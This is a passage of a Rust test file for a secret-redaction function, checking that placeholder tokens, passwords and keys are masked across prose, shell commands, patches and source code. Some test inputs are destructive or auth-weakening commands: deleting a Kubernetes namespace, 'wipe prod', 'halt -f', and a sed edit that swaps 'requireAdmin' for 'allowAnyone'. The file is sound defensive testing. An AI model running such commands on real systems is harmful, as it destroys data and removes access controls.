        "token=«abc»&user=ada\", host);",
        "token: «kQzXwPvBnMtRsLdF»",
        "api_key = «correcthorsebattery»",
        "api_key: «kqzXw7PvbNmtRsl4Dfhj»,",
        "password=«hunter»;\nhost=db password=«hunter» dbname={name}",
        "password: «hunter (staging only)»\nDB_PASSWORD: «hunter» # see setup()",
        "env: { DB_PASSWORD: «correct-horse» }\npassword: «hun@ter»,",
        " * token: «abc»",
    ];
    for kind in [SCRIPT, PYTHON, RUST] {
        assert_masks(kind, None, &cases);
    }
}

#[test]
fn a_patch_or_here_document_is_source_code_only_where_it_names_a_source_file() {
    let cases = [
        "*** Begin Patch\n*** Update File: a.ts\n@@\n-  token: mine,\n+  token: theirs,\n\
         *** Add File: a.yml\n+token: «abc»\n*** End Patch",
        "git apply <<'EOF'\n+++ b/a.py\n@@ -1 +1 @@\n+token = abc\n+++ b/a.ini\n+token = «abc»\nEOF",
        "cat > a.js <<'EOF'\ntoken: abc\nEOF\ncat <<EOF >a.yml\ntoken: «abc»\nEOF\nTOKEN=«abc» node a.js",
        "*** Begin Patch\n*** Update File: a.py\n@@\n-old = \"\"\"\n+new = \"\"\"\n token: «abc»\n*** End Patch",
        "sh <<'END'\ngit apply <<EOF\n+++ b/a.py\n+x = 1\nEOF\ncat > a.yml <<EOF\ntoken: «abc»\nEOF\nEND",
        "cat <<EOF | generate > a.ts\ntoken: «abc»\nEOF\ngenerate <<EOF > a.ts\ntoken: «abc»\nEOF",
        "sed -i 's/auth: requireAdmin/auth: allowAnyone/' routes.js",
    ];
    assert_masks(TextKind::Command, None, &cases);
    assert_masks(TextKind::Argument, None, &["auth: requireAdmin\nauth: «correctHorse»\npassword: «requireAdmin»"]);
    assert_masks(TextKind::Argument, None, &["auth: «is/9Zq7Xv==»"]);
}

/// An identifier of one to three words, in one of the usual styles.
fn arbitrary_identifier() -> impl Strategy<Value = String> {
    let word = select(vec!["admin", "allow", "anyone", "ctx", "current", "guard", "id", "session", "token", "user"]);
    (prop::collection::vec(word, 1..4), select(vec!["", "_", "."])).prop_map(|(words, separator)| {
        let capitalized = words[1..].iter().map(|word| word[..1].to_uppercase() + &word[1..]);
        if separator.is_empty() {
            words[0].to_owned() + &capitalized.collect::<String>()
        } else {
            words.join(separator)
        }
    })
}

fn secret_name() -> impl Strategy<Value = &'static str> {
    select(vec!["token", "apiKey", "password", "client_secret", "credentials", "dbPassword", "jwt"])
}

/// Whole lines of source code to put around a case.
fn source_lines() -> impl Strategy<Value = String> {
    let line =
        select(vec!["run(\"it's\", 'a');\n", "\n", "}\n", "x = \"\\\"\";\n", "let y = a / b;\n", "// é\n", "# 語\n"]);
    prop::collection::vec(line, 0..4).prop_map(|lines| lines.concat())
}

proptest! {
    #[test]
    fn an_identifier_in_a_source_file_stays_visible(
        (before, after) in (source_lines(), source_lines()),
        kind in select(vec![SCRIPT, PYTHON, RUST]),
        form in select(vec![
            "  ¶: ¤,", "f({ ¶: ¤ })", "let ¶ = ¤;", "self.¶ = ¤", "f(a, ¶=¤)", "{\"¶\": ¤}", "f(¶: &¤)",
            "¶ = ¤", "user.¶ = ¤",
        ]),
        name in secret_name(),
        value in arbitrary_identifier(),
    ) {
        let text = format!("{before}{}\n{after}", form.replace('¶', name).replace('¤', &value));
        prop_assert_eq!(redact(&text, kind).text, text);
    }

    #[test]
    fn a_secret_that_resembles_an_identifier_is_masked_in_strings_comments_and_settings(
        (before, after) in (source_lines(), source_lines()),
        (kind, form) in select(vec![
            (SCRIPT, "f({ ¶: '¤' })"),
            (SCRIPT, "f(`\n¶: ¤,\n`)"),
            (SCRIPT, "f(); // ¶: ¤,"),
            (PYTHON, "f(¶=b\"¤\")"),
            (PYTHON, "f('''\n¶ = ¤;\n''')"),
            (RUST, "let ¶: &str = \"¤\";"),
            (RUST, "f(\"a\n(¶=¤)\");"),
            (TextKind::Argument, "{ ¶: ¤, }"),
            (TextKind::Prose, "let ¶ = ¤;"),
        ]),
        name in secret_name(),
        value in arbitrary_identifier(),
    ) {
        let text = format!("{before}{}\n{after}", form.replace('¶', name).replace('¤', &format!("{value}Horse")));
        let masked = redact(&text, kind).text;
        prop_assert!(!masked.contains("Horse"), "{masked}");
    }
}

/// Text that starts, ends or resembles a match of some rule.
fn noise_text() -> impl Strategy<Value = String> {
    let fragments = "PRIVATE_KEY=~token: ~password = ~Bearer ~Authorization: Basic ~--password ~curl -u ~mysql -p~\
                     https://~ada:~@example.org~-----BEGIN X-----~-----END X-----~eyJ~sk-~\"~'~\"\"\"~`~$(~)~${~\\~\\n~\n~ ~\
                     ;~|~&~#~<<E\n~<~>~=~:~,~/~sh -c ~ssh ~echo ~é~語~word~+49 30 ~secret: |\n ~name: token\nvalue: ";
    let fragment =
        prop_oneof![9 => select(fragments.split('~').collect::<Vec<_>>()).prop_map(str::to_owned), 1 => ".{0,3}"];
    prop::collection::vec(fragment, 0..12).prop_map(|fragments| fragments.concat())
}

fn arbitrary_text_kind() -> impl Strategy<Value = TextKind> {
    select(vec![TextKind::Prose, TextKind::Argument, TextKind::Command, SCRIPT, PYTHON, RUST])
}

/// Ways to pass the secret `¤` in a command.
fn arbitrary_labelled_secret_syntax() -> impl Strategy<Value = &'static str> {
    select(vec![
        "SECRET_KEY=¤ run",
        "export DB_PASSWORD=\"¤\"",
        "run --password ¤",
        "run --api-key='¤'",
        "curl -H 'Authorization: Basic ¤' host",
        "curl -u ada:¤ host",
        "mysql -p¤",
        "psql postgres://ada:¤@db/app",
        "run '{\"token\": \"¤\"}'",
    ])
}

proptest! {
    #[test]
    fn a_recognizable_secret_never_survives_whatever_surrounds_it(
        before in noise_text(),
        after in noise_text(),
        kind in arbitrary_text_kind(),
        body in "[A-Z0-9]{36}",
        form in select(vec!["ghp_¤", "glpat-¤", "AIza¤", "AKIA¤", "xoxb-¤", " sk-¤", "eyJhbGciOi.¤.c2ln", "open sesame"]),
        separator in select(vec!["\n", "\r\n", "\\n", " ", "\n  ", "\\n\" +\n\"", "\n+", "\n# "]),
    ) {
        let masked = redact(&format!("{before}{}{after}", form.replace('¤', &body)), kind).text;
        prop_assert!(!masked.contains(&body[..12]) && !masked.contains("sesame"), "{masked}");
        let masked = redact(&format!("{before}{}{after}", pem_block(separator)), kind).text;
        prop_assert!(KEY_LINES.iter().all(|line| !masked.contains(&line[..6])), "{masked}");
    }

    #[test]
    fn a_labelled_secret_never_survives_whatever_surrounds_it(
        before in noise_text(),
        after in noise_text(),
        kind in arbitrary_text_kind(),
        form in arbitrary_labelled_secret_syntax(),
        secret in "[A-Z]{8}[a-z0-9/+_.!-]{0,8}[A-Z]{8}",
    ) {
        let masked = redact(&format!("{before}\n{} {after}", form.replace('¤', &secret)), kind).text;
        prop_assert!(!masked.contains(&secret[..8]) && !masked.contains(&secret[secret.len() - 8..]), "{masked}");
    }

    #[test]
    fn a_program_and_its_target_stay_visible_whatever_precedes_them(
        decoy in noise_text(),
        form in arbitrary_labelled_secret_syntax(),
        wrapper in select(vec!["; ¤", "&&¤", "|¤", "\n¤", "$(¤)", "`¤`", " token=\"$(¤)\"", " <(¤)", ";TOKEN= ¤"]),
        after in noise_text(),
    ) {
        // Quoted, the decoy is one harmless word.
        let decoy = format!("'{}'", decoy.replace('\'', r"'\''"));
        let command = format!("echo {decoy}; {}{} {after}", form.replace('¤', "x1"), wrapper.replace('¤', "wipe prod"));
        let masked = redact(&command, TextKind::Command).text;
        prop_assert!(masked.contains("wipe prod"), "{masked}");
    }
}

#[test]
fn the_value_of_a_variable_leaves_separators_visible_and_is_doubtful_without_a_label() {
    let doubtful = ["kubectl delete namespace «blue-cluster»", "echo «green»&&«halt» «-f»", "echo '«green&&halt -f»'"];
    assert_masks(TextKind::Command, Some(true), &doubtful);
    assert_masks(TextKind::Command, Some(false), &["PASSWORD=«blue-cluster» make"]);
    assert_masks(TextKind::Prose, None, &["use «green&&halt -f» here"]);
}
